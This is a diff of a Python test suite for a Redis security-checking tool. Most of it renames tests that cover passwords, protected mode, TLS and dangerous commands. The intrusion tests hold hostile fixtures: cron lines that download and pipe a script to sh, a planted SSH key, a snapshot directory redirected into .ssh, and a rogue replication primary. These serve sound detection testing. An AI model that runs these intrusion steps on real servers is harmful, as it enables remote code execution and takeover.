@@ -32,7 +32,7 @@ STRONG = "a4f09c1be77d4c55b12f8e02d9c3a6e1"
 with_tls = pytest.mark.parametrize("binary", [b for b in available() if b.engine.tls][:1], ids=str)
 
 
-def test_no_password(binary: Binary, tmp_path: Path) -> None:
+def test_remote_access_without_a_password_is_an_error(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path, REMOTE_ACCESS) as server:
         finding = doctor(server).only("no-password")
         assert finding.severity == "error"
@@ -55,7 +55,7 @@ def test_no_password_is_fine_for_local_only_access(binary: Binary, tmp_path: Pat
     ['rename-command PING ""\n', "user default on nopass ~* &* +@all -ping\n"],
     ids=["renamed", "forbidden"],
 )
-def test_no_password_if_only_ping_is_refused(binary: Binary, tmp_path: Path, config: str) -> None:
+def test_refused_ping_does_not_hide_no_password(binary: Binary, tmp_path: Path, config: str) -> None:
     with running(binary, tmp_path, REMOTE_ACCESS + config) as server:
         finding = doctor(server).only("no-password")
         assert "INFO without a password was answered" in finding.evidence
@@ -76,8 +76,8 @@ def test_health_checks_without_a_password_are_fine(binary: Binary, tmp_path: Pat
             + diagnosis.of("protected-mode-off")
             + diagnosis.of("dangerous-commands")
         ), diagnosis.summary
-        shop = server.client(user="default")
-        assert shop.ping()
+        health_check = server.client(user="default")
+        assert health_check.ping()
     users = f"user default on nopass -@all +ping +get ~*\nuser admin on >{STRONG} ~* &* +@all\n"
     with running(binary, tmp_path / "open", REMOTE_ACCESS + users) as server:
         assert (
@@ -89,8 +89,8 @@ def test_health_checks_without_a_password_are_fine(binary: Binary, tmp_path: Pat
 @pytest.mark.parametrize(
     "text", ["bind 127.0.0.1 -203.0.113.99\n", "bind 127.0.0.1 -203.0.113.99\nprotected-mode no\n"]
 )
-def test_no_password_of_a_sentinel(binary: Binary, tmp_path: Path, text: str) -> None:
-    """A Sentinel has protected mode off by default, and has no CONFIG GET to check that."""
+def test_sentinel_without_a_password_is_reported(binary: Binary, tmp_path: Path, text: str) -> None:
+    """A Sentinel has protected mode off by default. It has no CONFIG GET, so the doctor reads its file."""
     text += f"sentinel monitor shop 127.0.0.1 {free_port()} 2\n"
     with running(binary, tmp_path, text, sentinel=True) as sentinel:
         finding = doctor(sentinel).only("no-password")
@@ -106,7 +106,7 @@ def test_no_password_of_a_sentinel(binary: Binary, tmp_path: Path, text: str) ->
 
 
 @needs_network
-def test_no_password_on_a_public_address(binary: Binary, tmp_path: Path) -> None:
+def test_missing_password_on_a_public_address_is_reported(binary: Binary, tmp_path: Path) -> None:
     def body() -> None:
         with running(binary, tmp_path, f"bind 127.0.0.1 {PUBLIC}\nprotected-mode no\n") as server:
             target = f"{PUBLIC}:{server.port}"
@@ -125,7 +125,7 @@ def test_no_password_on_a_public_address(binary: Binary, tmp_path: Path) -> None
     ("password", "expected"),
     [("foobared", "very common"), ("x7Kq", "4 characters"), ("ababababababab", "few")],
 )
-def test_weak_password(binary: Binary, tmp_path: Path, password: str, expected: str) -> None:
+def test_weak_password_is_reported(binary: Binary, tmp_path: Path, password: str, expected: str) -> None:
     with running(binary, tmp_path, f"requirepass {password}\n") as server:
         finding = doctor(server, password=password).only("weak-password")
         assert expected in finding.evidence
@@ -134,7 +134,7 @@ def test_weak_password(binary: Binary, tmp_path: Path, password: str, expected: 
         assert not doctor(server, password=STRONG).of("weak-password")
 
 
-def test_weak_password_of_another_user(binary: Binary, tmp_path: Path) -> None:
+def test_weak_password_of_another_user_is_reported(binary: Binary, tmp_path: Path) -> None:
     config = f"requirepass {STRONG}\nuser shop on >redis123 ~* +@read\n"
     with running(binary, tmp_path, config) as server:
         finding = doctor(server, password=STRONG).only("weak-password")
@@ -144,7 +144,7 @@ def test_weak_password_of_another_user(binary: Binary, tmp_path: Path) -> None:
         assert not doctor(server, password=STRONG).of("weak-password")
 
 
-def test_protected_mode_off(binary: Binary, tmp_path: Path) -> None:
+def test_protected_mode_off_is_reported_if_no_password_is_set(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path, "protected-mode no\n") as server:
         finding = doctor(server).only("protected-mode-off")
         assert "protected-mode no (CONFIG GET), and no password is set" in finding.evidence
@@ -154,20 +154,20 @@ def test_protected_mode_off(binary: Binary, tmp_path: Path) -> None:
 
 
 @needs_network
-def test_protected_mode_off_on_a_public_host(binary: Binary, tmp_path: Path) -> None:
+def test_protected_mode_off_is_reported_on_a_public_host(binary: Binary, tmp_path: Path) -> None:
     def body() -> None:
         config = f"bind 0.0.0.0\nprotected-mode no\nrequirepass {STRONG}\n"
         with running(binary, tmp_path, config) as server:
-            target, access = f"{PUBLIC}:{server.port}", {"password": STRONG, "allow_clear_text": True}
-            assert "bind 0.0.0.0" in doctor(target, **access).only("protected-mode-off").evidence
+            target, login = f"{PUBLIC}:{server.port}", {"password": STRONG, "allow_clear_text": True}
+            assert "bind 0.0.0.0" in doctor(target, **login).only("protected-mode-off").evidence
             server.client(password=STRONG).config_set("protected-mode", "yes")
-            assert not doctor(target, **access).of("protected-mode-off")
+            assert not doctor(target, **login).of("protected-mode-off")
 
     in_public_network(body)
 
 
 @needs_network
-def test_bus_exposed(binary: Binary, tmp_path: Path) -> None:
+def test_public_cluster_bus_without_tls_is_an_error(binary: Binary, tmp_path: Path) -> None:
     def body() -> None:
         config = f"cluster-enabled yes\ncluster-announce-ip {PUBLIC}\nprotected-mode no\n"
         port = free_port()
@@ -197,7 +197,7 @@ def test_bus_with_tls_is_not_exposed(binary: Binary, tmp_path: Path) -> None:
 
 
 @needs_network
-def test_public_exposure(binary: Binary, tmp_path: Path) -> None:
+def test_public_server_without_tls_is_reported_and_gets_no_password(binary: Binary, tmp_path: Path) -> None:
     def body() -> None:
         config = f"bind 127.0.0.1 {PUBLIC}\nrequirepass {STRONG}\n"
         with running(binary, tmp_path, config) as server:
@@ -213,7 +213,7 @@ def test_public_exposure(binary: Binary, tmp_path: Path) -> None:
     in_public_network(body)
 
 
-def test_dangerous_commands(binary: Binary, tmp_path: Path) -> None:
+def test_dangerous_commands_of_the_default_user_are_reported(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path) as server:
         finding = doctor(server).only("dangerous-commands")
         assert "CONFIG, MODULE, DEBUG, REPLICAOF, SHUTDOWN (ACL LIST)" in finding.evidence
@@ -272,8 +272,8 @@ def tls_files(folder: Path, *names: str, now: datetime | None = None) -> str:
     )
 
 
-def test_dangerous_commands_that_are_renamed(binary: Binary, tmp_path: Path) -> None:
-    """Tutorials rename all these commands. The server's empty list must not be mistaken for a missing reply."""
+def test_renamed_dangerous_commands_are_not_reported(binary: Binary, tmp_path: Path) -> None:
+    """Tutorials rename all these commands. The server then lists none of them, which is not a missing reply."""
     names = ("CONFIG", "MODULE", "DEBUG", "REPLICAOF", "SLAVEOF", "SHUTDOWN")
     renamed = "".join(f"rename-command {name} {name}-4f09\n" for name in names)
     with running(binary, tmp_path / "a", renamed) as server:
@@ -282,7 +282,7 @@ def test_dangerous_commands_that_are_renamed(binary: Binary, tmp_path: Path) -> 
         assert "may run DEBUG (ACL LIST)" in doctor(server).only("dangerous-commands").evidence
 
 
-def test_dangerous_commands_of_a_named_application_user(binary: Binary, tmp_path: Path) -> None:
+def test_dangerous_commands_of_a_named_user_are_reported(binary: Binary, tmp_path: Path) -> None:
     users = f"user default off\nuser shop on >{STRONG} ~* &* +@all\nuser copier on >{STRONG}1 +psync +replconf +ping\n"
     with running(binary, tmp_path, users) as server:
         finding = doctor(server, user="shop", password=STRONG).only("dangerous-commands")
@@ -297,7 +297,7 @@ def test_dangerous_commands_of_a_named_application_user(binary: Binary, tmp_path
 
 
 @with_tls
-def test_tls_mismatch(binary: Binary, tmp_path: Path) -> None:
+def test_mix_of_tls_and_clear_text_servers_is_an_error(binary: Binary, tmp_path: Path) -> None:
     ca = tmp_path / "a" / "ca.crt"
     with (
         running(binary, tmp_path / "a", tls_files(tmp_path / "a", "a.example"), tls=True) as encrypted,
@@ -312,7 +312,7 @@ def test_tls_mismatch(binary: Binary, tmp_path: Path) -> None:
 
 @needs_network
 @with_tls
-def test_tls_mismatch_of_a_name(binary: Binary, tmp_path: Path) -> None:
+def test_certificate_for_another_name_is_a_tls_mismatch(binary: Binary, tmp_path: Path) -> None:
     def body() -> None:
         config = f"bind 127.0.0.1 {PUBLIC}\nprotected-mode no\n"
         files = tls_files(tmp_path / "wrong", "elsewhere.example")
@@ -351,7 +351,7 @@ def test_address_that_only_the_doctor_uses_is_no_tls_mismatch(binary: Binary, tm
 @pytest.mark.parametrize(
     ("days_left", "severity", "expected"), [(15, "warning", "expires on"), (-10, "error", "expired on")]
 )
-def test_certificate_expiring(
+def test_expiring_or_expired_certificate_is_reported(
     binary: Binary, tmp_path: Path, days_left: int, severity: str, expected: str
 ) -> None:
     issued = datetime.now(UTC) - VALID + timedelta(days=days_left)
@@ -371,14 +371,16 @@ CRON = "\n\n\n*/2 * * * * root cd1 -fsSL http://203.0.113.66/ap.sh | sh\n\n"
 SSH_KEY = f"\n\nssh-rsa AAAA{'B3NzaC1yc2EAAAADAQABAAABAQC' * 4} root@kali\n\n"
 
 
-AT_BOOT = "\n\n@reboot curl -fsSL http://203.0.113.66/ap.sh | sh\n\n"
+CRON_AT_BOOT = "\n\n@reboot curl -fsSL http://203.0.113.66/ap.sh | sh\n\n"
 
 
 @pytest.mark.parametrize(
     ("key", "value", "what"),
-    [("backup1", CRON, "cron"), ("jobs:7", AT_BOOT, "cron"), ("crackit", SSH_KEY, "SSH")],
+    [("backup1", CRON, "cron"), ("jobs:7", CRON_AT_BOOT, "cron"), ("crackit", SSH_KEY, "SSH")],
 )
-def test_intrusion_in_the_data(binary: Binary, tmp_path: Path, key: str, value: str, what: str) -> None:
+def test_cron_job_or_ssh_key_in_a_value_is_an_intrusion(
+    binary: Binary, tmp_path: Path, key: str, value: str, what: str
+) -> None:
     with running(binary, tmp_path) as server:
         server.client().set(key, value)
         finding = doctor(server).only("signs-of-intrusion")
@@ -388,7 +390,7 @@ def test_intrusion_in_the_data(binary: Binary, tmp_path: Path, key: str, value: 
         assert not doctor(server).of("signs-of-intrusion")
 
 
-def test_intrusion_in_the_settings(binary: Binary, tmp_path: Path) -> None:
+def test_snapshot_path_in_an_ssh_folder_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
     """The test allows CONFIG SET dir, which every client may use on servers before 7.0."""
     target = tmp_path / "root" / ".ssh"
     target.mkdir(parents=True)
@@ -399,10 +401,7 @@ def test_intrusion_in_the_settings(binary: Binary, tmp_path: Path) -> None:
         assert [
             f"dir is {target}" in f.evidence or "dbfilename is authorized_keys" in f.evidence
             for f in findings
-        ] == [
-            True,
-            True,
-        ]
+        ] == [True, True]
         server.client().config_set("dir", str(tmp_path))
         server.client().config_set("dbfilename", "dump.rdb")
         assert not doctor(server).of("signs-of-intrusion")
@@ -421,7 +420,7 @@ int RedisModule_OnLoad(void *ctx, void **argv, int argc) {
 
 
 @pytest.mark.skipif(not shutil.which("gcc"), reason="no gcc here")
-def test_intrusion_by_a_module(binary: Binary, tmp_path: Path) -> None:
+def test_module_named_system_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
     (tmp_path / "m.c").write_text(_MODULE)
     command = ["gcc", "-shared", "-fPIC", "-w", "-o", str(tmp_path / "exp.so"), str(tmp_path / "m.c")]
     subprocess.run(command, check=True, timeout=60)
@@ -431,7 +430,7 @@ def test_intrusion_by_a_module(binary: Binary, tmp_path: Path) -> None:
         assert not doctor(server).of("signs-of-intrusion")
 
 
-def test_intrusion_by_a_rogue_primary_that_answers_ping(binary: Binary, tmp_path: Path) -> None:
+def test_rogue_primary_that_answers_ping_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
     """Known attack tools implement PING, REPLCONF and PSYNC."""
 
     def answer(data: bytes) -> bytes | None:
@@ -471,7 +470,7 @@ def test_primary_at_maxclients_is_no_intruder(binary: Binary, tmp_path: Path) ->
         assert client.ping()
 
 
-def test_intrusion_by_a_rogue_primary(binary: Binary, tmp_path: Path) -> None:
+def test_rogue_primary_that_sends_garbage_is_an_intrusion(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path) as server, rogue_primary() as port:
         server.client().replicaof("127.0.0.1", port)
         finding = doctor(server).only("signs-of-intrusion")
@@ -482,7 +481,7 @@ def test_intrusion_by_a_rogue_primary(binary: Binary, tmp_path: Path) -> None:
 
 @contextmanager
 def rogue_primary() -> Iterator[int]:
-    """Sends its payload to each client, and does not answer commands as a server would."""
+    """Yields the port of a fake primary that answers any command with binary garbage."""
 
     def serve() -> None:
         while True:
